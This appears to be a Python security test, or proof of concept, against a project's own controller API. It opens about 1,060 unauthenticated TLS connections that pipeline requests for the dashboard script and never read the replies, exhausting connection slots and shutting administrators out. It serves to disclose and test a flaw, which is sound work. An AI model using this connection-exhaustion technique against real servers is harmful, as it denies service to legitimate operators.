"""1,024 connections with no token shut every operator out of a controller's API, for as long as they are renewed.

Each asks for the dashboard's script, which needs no token, many times over, and reads nothing. A connection that is
being answered is never displaced, so a new one is closed at once. Each lasts 30 s, so 35 new ones a second keep it up.

Breaks: controller.md "Bounds" ("one more displaces the one that has been idle longest"); promises.md "Attacks".
Cause: http_server.cc:264 spares every connection with `answering_` set, even one whose write is stuck.
IDLE=1 is the control: the same connections ask for nothing.
"""

import re

from stolen_key import *


def stranger(address, request):
    plain = socket.socket()
    plain.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 1024)
    plain.setsockopt(socket.IPPROTO_TCP, socket.TCP_MAXSEG, 256)  # keeps the kernel's buffers small
    plain.settimeout(5)
    plain.connect(address)
    stream = TLS.wrap_socket(plain)
    stream.sendall(request)
    return stream


def check():
    fleet = Fleet()
    fleet.start()
    address = fleet.controllers["c0"].place.address, API_PORT
    page = http.client.HTTPSConnection(*address, context=TLS)
    page.request("GET", "/")
    script = re.search(r'src="\.?(/[^"]+\.js)"', page.getresponse().read().decode())[1]
    request = b"" if os.environ.get("IDLE") else f"GET {script} HTTP/1.1\r\n\r\n".encode() * 100
    held = []
    for number in range(1060):
        with contextlib.suppress(OSError):
            held.append(stranger(address, request))
        time.sleep(
            0.05 if number > 1015 else 0
        )  # or the last would displace each other, before they are stuck
    answered = 0
    for _ in range(20):
        answered += fleet.call("GET", "/v1/status")[0] == 200
        time.sleep(0.5)
    if answered < 10:
        return f"{len(held)} connections without a token: an admin was answered {answered} times out of 20, over 10 s"


TLS = unchecked_tls()
main(check)
